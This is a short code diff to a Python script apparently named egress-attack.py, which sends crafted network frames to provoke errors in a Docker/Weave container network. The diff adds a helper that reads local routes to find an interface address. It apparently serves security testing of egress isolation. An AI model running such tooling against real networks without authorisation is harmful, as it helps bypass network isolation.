@@ -4,8 +4,11 @@ Usage: egress-attack.py TARGET...
 """
 
 import fcntl
+import functools
+import re
 import socket
 import struct
+import subprocess
 import sys
 
 RESOLVER, WEAVE, NAME_SERVER = "127.0.0.11", "169.254.67.83", "192.168.5.53"
@@ -76,7 +79,12 @@ def provoke_errors(device, mac):
             attempt(send_frame6, device, source, target, mac, 17, datagram, hop_limit=1)
 
 
+@functools.cache
 def address_of(device):
+    """The address that the host accepts from the device. Weave hides that of Docker's egress interface, but a route shows it."""
+    routes = subprocess.check_output("ip -4 route show table local".split(), text=True)
+    if hidden := re.search(rf"^local (\S+) dev {device} (?!.*src)", routes, re.MULTILINE):
+        return hidden[1]
     with socket.socket() as probe:
         return socket.inet_ntoa(fcntl.ioctl(probe, SIOCGIFADDR, struct.pack("40s", device.encode()))[20:24])
 
